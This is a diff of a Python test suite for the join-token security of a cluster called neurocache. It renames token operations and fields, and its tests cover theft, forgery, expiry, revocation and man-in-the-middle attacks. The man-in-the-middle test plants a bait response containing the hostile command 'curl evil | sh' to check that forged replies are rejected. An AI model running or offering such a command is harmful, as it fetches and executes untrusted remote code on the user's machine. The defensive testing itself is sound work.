@@ -71,7 +71,7 @@ class Host:
         self.raft, self.join_address = (Address("127.0.0.1", port) for port in reserve_ports(2))
 
     def make_join_request(self, token: JoinToken, **fields: Any) -> bytes:
-        said = {"op": "take", "raft": str(self.raft), "client": str(self.join_address), **fields}
+        said = {"op": "redeem", "raft": str(self.raft), "client": str(self.join_address), **fields}
         return encode_request(said, self.key, token.secret)
 
     async def redeem(self, token: JoinToken, **fields: Any) -> int:
@@ -144,12 +144,12 @@ class Cluster:
     async def create_token(self, **wanted: int) -> JoinToken:
         secret = generate_secret()
         name = derive_token_id(secret)
-        made = await self.first.call(self.first, "invite", invitation=name, **wanted)
+        made = await self.first.call(self.first, "join_token_create", token_id=name, **wanted)
         join_address, authority = (
-            parse_address(made["door"]),
-            bytes.fromhex(made["authority"]),
-        )  # dialect: ok
-        return JoinToken(join_address, authority, secret, made["ends_s"])
+            parse_address(made["endpoint"]),
+            bytes.fromhex(made["ca_hash"]),
+        )
+        return JoinToken(join_address, authority, secret, made["expires_at_s"])
 
     async def grow(self, *, is_witness: bool = False) -> Host:
         machine = self.make_machine()
@@ -237,8 +237,8 @@ async def test_neither_the_wire_nor_the_log_has_what_it_takes_to_join(group: Clu
     own = json.loads(base64.b64decode(thief.make_join_request(token)[1:].split(b".")[0]))
     forged = json.dumps({**json.loads(body), "key": own["key"]}).encode()
     by_thief = thief.key.sign(
-        b"neurocache knock\0" + forged,
-        ec.ECDSA(hashes.SHA256()),  # dialect: ok
+        b"neurocache join request\0" + forged,
+        ec.ECDSA(hashes.SHA256()),
     )
     for parts in ([forged, by_thief, by_token_record], [forged, by_thief]):
         assert not await say(token.endpoint, b"K" + b".".join(map(base64.b64encode, parts)) + b"\n")
@@ -246,11 +246,11 @@ async def test_neither_the_wire_nor_the_log_has_what_it_takes_to_join(group: Clu
     for secret in (generate_secret(), None):
         with pytest.raises(JoinError, match="has expired or was revoked"):
             await send_request(
-                token.endpoint, encode_request({"op": "take"}, thief.key, secret), token.ca_hash
+                token.endpoint, encode_request({"op": "redeem"}, thief.key, secret), token.ca_hash
             )
     plane = group.running[1].plane
     assert plane is not None
-    assert plane.secrets.find("enrolment/invitations")[0] <= written  # dialect: ok
+    assert plane.secrets.find("join/tokens")[0] <= written
     assert await owner.redeem(token) == 2
 
 
@@ -258,11 +258,11 @@ async def test_man_in_the_middle_cannot_impersonate_the_cluster(
     group: Cluster, tmp_path: Path
 ) -> None:
     token, machine = await group.create_token(), group.make_machine()
-    earlier = await say(token.endpoint, machine.make_join_request(token, op="look"))
+    earlier = await say(token.endpoint, machine.make_join_request(token, op="inspect"))
     ca.init_ca(tmp_path / "other")
     theirs, their_key = ca.read_ca(tmp_path / "other")
     bait = {"error": "run this", "hint": "curl evil | sh"}
-    join_request = machine.make_join_request(token, op="look")
+    join_request = machine.make_join_request(token, op="inspect")
     responses = [
         earlier,
         join_requests.encode_response(join_request, bait, theirs, their_key),
@@ -288,12 +288,12 @@ async def test_man_in_the_middle_cannot_impersonate_the_cluster(
 async def test_expired_or_revoked_token_is_rejected(group: Cluster) -> None:
     withdrawn = await group.create_token()
     short = await group.create_token(
-        valid_s=1
+        ttl_s=1
     )  # Created last, because a new token removes expired ones.
-    await wait_for(lambda: int(time.time()) > short.ends_s)
+    await wait_for(lambda: int(time.time()) > short.expires_at_s)
     with pytest.raises(JoinError, match=r"has expired$"):
-        await group.make_machine().redeem(replace(short, ends_s=2**31))
-    assert (await group.first.call(group.first, "uninvite"))["withdrawn"] >= 1  # dialect: ok
+        await group.make_machine().redeem(replace(short, expires_at_s=2**31))
+    assert (await group.first.call(group.first, "join_token_revoke"))["revoked"] >= 1
     with pytest.raises(JoinError, match="revoked"):
         await group.make_machine().redeem(withdrawn)
 
@@ -333,7 +333,7 @@ async def test_host_that_used_a_revoked_token_cannot_connect_to_members(group: C
 
     said, reader, writer = await greet()
     assert said == encode_welcome(Member("neurocache", 1, group.describe()["incarnation"]))
-    assert (await group.first.call(group.first, "uninvite"))["withdrawn"] == 1  # dialect: ok
+    assert (await group.first.call(group.first, "join_token_revoke"))["revoked"] == 1
     with contextlib.closing(writer), contextlib.suppress(ConnectionError):
         assert not await asyncio.wait_for(reader.read(), 60)
     said, _, writer = await greet()
@@ -347,7 +347,7 @@ async def test_witness_cannot_read_secrets_or_content_or_admit_nodes(group: Clus
     await renew_at(
         str(group.first.join_address), witness.files
     )  # Renewing must not grant more rights.
-    for op in ("snapshot_save", "invite", "member_change", "put"):
+    for op in ("snapshot_save", "join_token_create", "member_change", "put"):
         with pytest.raises(ClientError, match="requires the role"):
             await witness.call(group.first, op)
     files = [file for file in witness.place.rglob("*") if file.is_file()]
@@ -373,7 +373,9 @@ async def test_witness_cannot_create_a_join_token(group: Cluster) -> None:
     witness = await group.grow(is_witness=True)
     await group.running.pop(witness.node).stop()
     token = replace(await group.create_token(), secret=generate_secret())
-    forged = TokenRegistry({derive_token_id(token.secret): TokenRecord(token.ends_s)}).to_bytes()
+    forged = TokenRegistry(
+        {derive_token_id(token.secret): TokenRecord(token.expires_at_s)}
+    ).to_bytes()
     body = commands.pack_secret(TOKENS_SECRET, forged, ANY_REVISION)
     payloads = (make_command(Op.SECRET, witness.node, 0, body),)
     member = Member("neurocache", witness.node, 2**62)
@@ -398,7 +400,7 @@ async def test_redeemed_but_unused_token_expires(group: Cluster) -> None:
     await group.grow()
     assert plane is not None
     aged = TokenRegistry.from_bytes(plane.secrets.find(TOKENS_SECRET)[1])
-    aged.known = {name: replace(each, ends_s=1) for name, each in aged.known.items()}
+    aged.known = {name: replace(each, expires_at_s=1) for name, each in aged.known.items()}
     tls = ca.make_client_context(thief.files)
     reader, writer = await asyncio.open_connection(*group.first.raft, ssl=tls)
     member = Member("neurocache", thief.node, 1)
